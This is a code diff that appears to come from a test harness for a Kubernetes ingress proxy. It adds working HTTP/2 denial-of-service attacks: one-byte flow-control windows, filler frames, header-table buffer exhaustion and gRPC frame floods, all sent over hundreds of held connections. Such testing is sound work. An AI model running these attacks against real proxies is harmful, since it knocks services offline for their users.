@@ -1,32 +1,36 @@
 """Attacks with requests to the proxy for Ingresses. Of the three nodes, the first that binds port 80 gets them."""
 
+import ipaddress
 import socket
 import struct
 import threading
 import time
 
 from attacker import MERGE_PATCH
-from cluster import run, until
+from cluster import expect, run, until
 from network import INGRESSES, SERVICES, SLICES, backend, ingress
 
 # Endpoints may not have a loopback address.
-BACKEND_ADDRESS = "10.9.9.9"
+BACKEND_ADDRESS = ipaddress.ip_address("10.9.9.9")
 # Nearly the limit for one address, on a machine of this size.
 CONNECTIONS = 750
-HEADERS_FRAME, SETTINGS_FRAME = 1, 4
+DATA_FRAME, HEADERS_FRAME, SETTINGS_FRAME, UNKNOWN_FRAME = 0, 1, 4, 0x20
+END_STREAM, END_HEADERS = 1, 4
+PREFACE = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"
+# Requests to the host `a`, and a response, in HTTP/2's header compression.
+GET, POST, STATUS_200 = b"\x82\x86\x84\x01\x01a", b"\x83\x86\x84\x01\x01a", b"\x88"
 
 
-def serve_backend(attacker, answer):
-    """Starts the Service `web`. It answers each request with `answer`, or never if that is empty."""
-    run("ip", "address", "replace", BACKEND_ADDRESS, "dev", "lo")
-    server = socket.create_server((BACKEND_ADDRESS, 0), backlog=4_000)
+def start_backend(attacker, serve_connection, endpoints=1):
+    """Starts the Service `web`. It calls `serve_connection` for each connection, in a thread of its own."""
+    run("ip", "address", "replace", f"{BACKEND_ADDRESS}/16", "dev", "lo")
+    server = socket.create_server(("", 0), backlog=4_000)
 
     def serve(connection):
         try:
-            while connection.recv(1 << 16):
-                connection.sendall(answer)
+            serve_connection(connection)
         except OSError:
-            pass  # the proxy has closed the connection
+            attacker.codes["closed by the proxy"] += 1
 
     def accept():
         while True:
@@ -35,7 +39,18 @@ def serve_backend(attacker, answer):
     threading.Thread(target=accept, daemon=True).start()
     attacker.must("POST", SERVICES, {"metadata": {"name": "web"}, "spec": {"ports": [{"port": 1}]}})
     attacker.must("POST", SLICES, {"metadata": {"name": "web", "labels": {"kubernetes.io/service-name": "web"}}, "addressType": "IPv4",
-                                   "ports": [{"port": server.getsockname()[1]}], "endpoints": [{"addresses": [BACKEND_ADDRESS]}]})
+                                   "ports": [{"port": server.getsockname()[1]}],
+                                   "endpoints": [{"addresses": [str(BACKEND_ADDRESS + number)]} for number in range(endpoints)]})
+
+
+def serve_backend(attacker, answer):
+    """Starts a backend that answers each request with `answer`, or never if that is empty."""
+
+    def serve(connection):
+        while connection.recv(1 << 16):
+            connection.sendall(answer)
+
+    start_backend(attacker, serve)
 
 
 def add_rule(attacker, host, path="/", **annotations):
@@ -91,19 +106,24 @@ def frame(kind, flags, stream, payload):
     return struct.pack(">I", len(payload))[1:] + struct.pack(">BBI", kind, flags, stream) + payload
 
 
+WINDOW_OF_ONE_BYTE = frame(SETTINGS_FRAME, 0, 0, struct.pack(">HI", 4, 1))
+SETTINGS_RECEIVED = frame(SETTINGS_FRAME, 1, 0, b"")
+# The receiver ignores this frame, but needs a new read buffer for it.
+FILLER = frame(UNKNOWN_FRAME, 0, 0, bytes(16_000))
+
+
 def pile_up_http2_responses(attacker, answer):
     """Sends 128 requests on each of many connections that have a flow-control window of one byte, and reads nothing."""
     serve_backend(attacker, answer)
     add_rule(attacker, "a")
-    window_of_one_byte, get_from_host_a = struct.pack(">HI", 4, 1), b"\x82\x86\x84\x01\x01a"
-    requests = b"".join(frame(HEADERS_FRAME, 5, 2 * number + 1, get_from_host_a) for number in range(128))
+    requests = b"".join(frame(HEADERS_FRAME, END_HEADERS | END_STREAM, 2 * number + 1, GET) for number in range(128))
     connections = []
     for _ in range(600):
         connections.append(connection := socket.socket())
         connection.setsockopt(socket.SOL_SOCKET, socket.SO_RCVBUF, 1_024)
         connection.setsockopt(socket.IPPROTO_TCP, socket.TCP_MAXSEG, 128)
         connection.connect(("127.0.0.1", 80))
-        connection.sendall(b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n" + frame(SETTINGS_FRAME, 0, 0, window_of_one_byte) + requests)
+        connection.sendall(PREFACE + WINDOW_OF_ONE_BYTE + requests)
         time.sleep(0.06)
 
 
@@ -113,3 +133,70 @@ def unread_http2_bodies(attacker):
 
 def unread_http2_headers(attacker):
     pile_up_http2_responses(attacker, b"HTTP/1.1 204 No Content\r\nX: " + b"~" * 50_000 + b"\r\n\r\n")
+
+
+def serve_grpc_backend(attacker, pieces, endpoints=1):
+    """Starts a backend that sends `pieces` after the first request of each connection, and takes no request body."""
+
+    def serve(connection):
+        reader = connection.makefile("rb")
+        reader.read(len(PREFACE))
+        connection.sendall(WINDOW_OF_ONE_BYTE + SETTINGS_RECEIVED)
+        while head := reader.read(9):
+            reader.read(int.from_bytes(head[:3], "big"))
+            if head[3] == HEADERS_FRAME and int.from_bytes(head[5:], "big") == 1:
+                for piece in pieces:
+                    connection.sendall(piece)
+                attacker.codes["responses"] += 1
+
+    start_backend(attacker, serve, endpoints)
+    add_rule(attacker, "a", backend_protocol="GRPC")
+
+
+def hold_http2_connections(attacker, frames, count=CONNECTIONS):
+    """Sends `frames` on as many connections as the proxy accepts, up to `count`."""
+    connections = []
+    for _ in range(count):
+        connection = socket.create_connection(("127.0.0.1", 80))
+        try:
+            connection.sendall(PREFACE + WINDOW_OF_ONE_BYTE)
+            if connection.recv(100):
+                connection.sendall(SETTINGS_RECEIVED + frames)
+                connections.append(connection)
+        except OSError:
+            attacker.codes["closed by the proxy"] += 1
+    attacker.codes["held"] = len(connections)
+    expect(connections, "the proxy accepted no connection")
+    time.sleep(3)
+    return connections
+
+
+def small_frames_from_a_grpc_backend(attacker):
+    serve_grpc_backend(attacker, [frame(HEADERS_FRAME, END_HEADERS, 1, STATUS_200)] + [(frame(DATA_FRAME, 0, 1, b"a") + FILLER) * 100] * 1_300)
+    _held = hold_http2_connections(attacker, frame(HEADERS_FRAME, END_HEADERS | END_STREAM, 1, GET), count=1)
+    until("the backend has sent all frames", lambda: attacker.codes["responses"])
+
+
+def small_frames_for_a_slow_backend(attacker):
+    serve_grpc_backend(attacker, [])
+    hold_http2_connections(attacker, frame(HEADERS_FRAME, END_HEADERS, 1, POST) + (frame(DATA_FRAME, 0, 1, bytes(256)) + FILLER) * 500)
+
+
+# The header `:path: /`, with the order to keep it in the table for header compression. The table has room for 107 of them.
+KEPT_PATH = b"\x44\x01/"
+
+
+def header_tables_of_clients(attacker):
+    """Each entry of a table keeps a read buffer."""
+    serve_backend(attacker, b"")
+    add_rule(attacker, "b")
+    get = GET.replace(b"\x84", KEPT_PATH)
+    hold_http2_connections(attacker, b"".join(frame(HEADERS_FRAME, END_HEADERS | END_STREAM, 2 * number + 1, get) + FILLER * 2 for number in range(107)))
+
+
+def header_tables_of_grpc_backends(attacker):
+    """The same from many endpoints, in interim responses."""
+    status_100 = b"\x08\x03100"
+    serve_grpc_backend(attacker, [frame(HEADERS_FRAME, END_HEADERS, 1, status_100 + KEPT_PATH) + FILLER * 2] * 107, endpoints=CONNECTIONS)
+    hold_requests("a", "/")
+    expect(attacker.codes["responses"], "no backend could send its responses")
